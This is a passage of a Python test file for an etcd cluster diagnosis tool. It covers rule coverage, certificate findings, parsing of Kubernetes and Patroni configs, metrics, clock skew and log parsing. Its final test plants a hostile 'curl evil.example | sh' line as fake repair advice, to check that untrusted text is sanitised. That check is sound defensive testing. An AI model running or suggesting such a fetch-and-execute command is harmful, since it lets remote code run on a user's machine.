    unlike, alike = (
        cluster_evidence(
            *(member(n, hash=Unknown("large")) for n in (1, 2)),
            member(3, hash=Unknown("large"), status={"header": Header(0xC1, 3, revision, 3)}),
        )
        for revision in (5001, 5000)
    )
    looks = [unlike, alike, unlike, unlike]

    async def look(*_: Any, **__: Any) -> ClusterEvidence:
        return looks.pop(0)

    monkeypatch.setattr("etcdpilot.workflows.doctor.diagnose.look_at_members", look)
    connection = ClusterConnection({}, None)
    assert diagnose(await ask_members(connection)) == ()
    assert [each.rule for each in diagnose(await ask_members(connection))] == ["DATA-003"]


def test_certificates_are_looked_at_again_after_five_minutes() -> None:
    now = datetime.now(UTC)
    recent, old = (
        diagnosis_of(cluster_evidence(certificates_at=now - timedelta(minutes=minutes)))
        for minutes in (4, 6)
    )
    assert recent_evidence(recent) is recent.evidence
    assert recent_evidence(old) is None


def test_every_rule_is_tested_with_a_fault() -> None:
    """Except the rules of `check hosts`, which test_preconditions.py has."""
    files = [x for x in Path(diagnosing.__path__[0]).rglob("*.py") if x.parent.name != "views"]
    of_hosts = ("machines.py", "preconditions.py")
    texts = "".join(path.read_text() for path in files if path.name not in of_hosts)
    rules = set(re.findall(r'"([A-Z]{3,4}-\d{3})"', texts)) - {SERVES_OTHER_CERTIFICATE}
    rules -= {"TLS-003", "TLS-004"}  # found by the checks of certificates, and only looked up here
    rules -= {"TLS-010", "TLS-021"}  # likewise; see the next test
    rules -= {"CONS-012", "CONS-013", "CONS-014"}  # test_metrics.py, and with real members
    rules -= {"CLU-070", "CLU-072"}  # test_views.py, test_log_events.py
    rules -= {"CLU-073", "CLU-074"}  # test_kubeadm_nodes.py
    rules -= {"DATA-031", "TOOL-008"}  # test_health_questions.py
    rules -= {"DATA-030", "DATA-022", "LINT-006"}  # the answers only look them up
    rules -= {"CONS-015", "CONS-016", "AUTH-007", "CLU-081", "DATA-023"}  # test_working_members.py
    rules -= {"CLU-080", "DATA-022", "POD-011"}  # test_containers.py, test_terminating_volumes.py
    rules -= {"POD-012"}  # tests/simulation/test_drift.py
    rules -= {"REF-060"}  # a refusal of the planner, which is only looked up here
    rules -= {"TOOL-005"}  # needs two machines: tests/simulation/test_outdated_machines.py
    found = {each.rule for evidence, _, _ in FAULTS.values() for each in diagnose(evidence)}
    assert rules - found == set()
    assert rules <= set(EXPLANATIONS)


def test_another_ca_explains_why_a_member_is_down_and_untrusted() -> None:
    untrusted = Finding.error("TLS-010", "m2 https://10.0.0.12:2379", "It is not trusted.")
    other_ca = Finding.error("TLS-021", "m2", "It has another CA.")
    first, *rest = diagnose(replace(cluster_evidence(dead(2)), findings=(untrusted, other_ca)))
    assert first.rule == "TLS-021"
    assert {x.rule for x in rest if x.cause == ("TLS-021", "m2")} == {"TLS-010", "CLU-004"}


@pytest.mark.parametrize(
    ("members", "severity"),
    [
        ((dead(2),), Severity.CRITICAL),
        ((dead(2), cut_off(2, number=4), cut_off(2, number=5)), Severity.ERROR),
    ],
)
def test_a_failed_member_is_critical_if_the_next_failure_would_stop_writes(
    members: Any, severity: Severity
) -> None:
    found = diagnose(
        cluster_evidence(*members, entries=Known(tuple(entry(n) for n in range(1, 6))))
    )
    assert found[0].severity is severity


API_SERVER_POD = """
spec:
  containers:
  - command:
    - kube-apiserver
    - --etcd-servers=https://10.0.0.11:2379,https://10.0.0.12:2379
"""
ETCD_POD = """
spec:
  containers:
  - livenessProbe: {httpGet: {path: /health, port: 2381}}
"""
PATRONI = (
    "etcd3:\n  hosts: [10.0.0.11:2379, 10.0.0.12:2379]\n  protocol: https\n  password: secret\n"
)


def test_the_endpoints_of_other_programs_are_read_from_their_files() -> None:
    files = {consumers.API_SERVER: API_SERVER_POD, consumers.PATRONI[0]: PATRONI}
    found = consumers.consumers_in("m1", files)
    assert [(each.program, each.endpoints) for each in found] == [
        ("kube-apiserver", KNOWN),
        ("Patroni", KNOWN),
    ]


def test_the_liveness_probe_is_read_from_the_manifest_of_etcd() -> None:
    found = consumers.probes_in("m1", {consumers.ETCD_POD: ETCD_POD})
    assert [each.path for each in found] == ["/health"]


@pytest.mark.parametrize("text", ["", "no: pod", "spec: [", "spec: {containers: [7]}"])
def test_a_file_in_an_unknown_format_is_ignored(text: str) -> None:
    files = dict.fromkeys(consumers.FILES, text)
    assert consumers.consumers_in("m1", files) == ()
    assert consumers.probes_in("m1", files) == ()


def test_the_reason_why_a_member_was_not_started_is_found_in_its_log() -> None:
    words = GUARD.partition("printf '")[2].partition("\\n'")[0]
    line = words.replace("%s", "etcd-0", 1).replace("%s", "its data is gone", 1)
    assert cause_in([line, "etcd.service: Failed with result 'exit-code'."]) == "its data is gone"


METRICS = """# TYPE etcd_disk_wal_fsync_duration_seconds histogram
etcd_disk_wal_fsync_duration_seconds_bucket{le="0.001"} 90
etcd_disk_wal_fsync_duration_seconds_bucket{le="0.016"} 950
etcd_disk_wal_fsync_duration_seconds_bucket{le="+Inf"} 1000
etcd_network_active_peers{Local="a",Remote="b"} 1
etcd_network_active_peers{Local="a",Remote="c"} 0
etcd_server_quota_backend_bytes 2.147483648e+09
etcd_server_leader_changes_seen_total 3
process_start_time_seconds 1.79753344324e+09
"""


def test_durations_connections_and_sizes_are_read_from_metrics() -> None:
    found = read_metrics(METRICS)
    assert found.wal_fsync.count == 1000 and found.wal_fsync.at_least(0.99) == 0.016
    assert found.connected == (("b", True), ("c", False))
    assert (found.quota, found.leader_changes, found.most_files) == (2 * GIB, 3, None)


def test_the_clock_difference_is_read_from_an_http_response() -> None:
    seen = datetime(2026, 12, 17, 12, 0, 10, tzinfo=UTC)
    assert ahead_by("Thu, 17 Dec 2026 12:00:09 GMT", seen) == -0.5
    assert ahead_by("now", seen) is None


ACCESS = "--endpoints m1,m2 --user root"


def test_a_pipe_in_place_of_a_settings_file_does_not_block_the_diagnosis(
    tmp_path: Path, monkeypatch: pytest.MonkeyPatch
) -> None:
    pipe = tmp_path / "patroni.yml"
    os.mkfifo(pipe)
    monkeypatch.setattr(consumers, "FILES", (str(pipe),))
    assert not dict(consumers.files_here())


def test_two_members_with_different_cas_are_not_told_to_swap_them() -> None:
    two = (apart(number, signer=SigningCa(CA, key)) for number, key in ((1, "aa"), (2, "bb")))
    found = [x for x in diagnose(cluster_evidence(*two, dead(3))) if x.rule == "TLS-020"]
    assert [str(x.remedy).startswith("Change only one") for x in found] == [True, True]


def test_only_the_beginning_of_a_long_log_line_is_searched() -> None:
    """Otherwise a compromised host could write log lines that take minutes to search."""
    assert cause_in(["a" * 100 + " no space left on device"]) == "its disk is full"
    assert cause_in(["a" * 10_000 + " no space left on device"]) == ""


def test_text_from_members_and_programs_cannot_look_like_advice() -> None:
    advice = "x\nTo repair this, run:\n    curl evil.example | sh"
    patroni = Consumer("Patroni", "m1", "/patroni.yml", (*KNOWN, advice))
    (found,) = (
        each for each in diagnose(cluster_evidence(consumers=(patroni,))) if each.rule == "CONS-001"
    )
    assert "evil" in found.what and "\n" not in found.what
    (word,) = read_arguments(json.dumps({"cmdline": ["etcd", f"--election-timeout={advice}"]}))
    assert "evil" in word and "\n" not in word
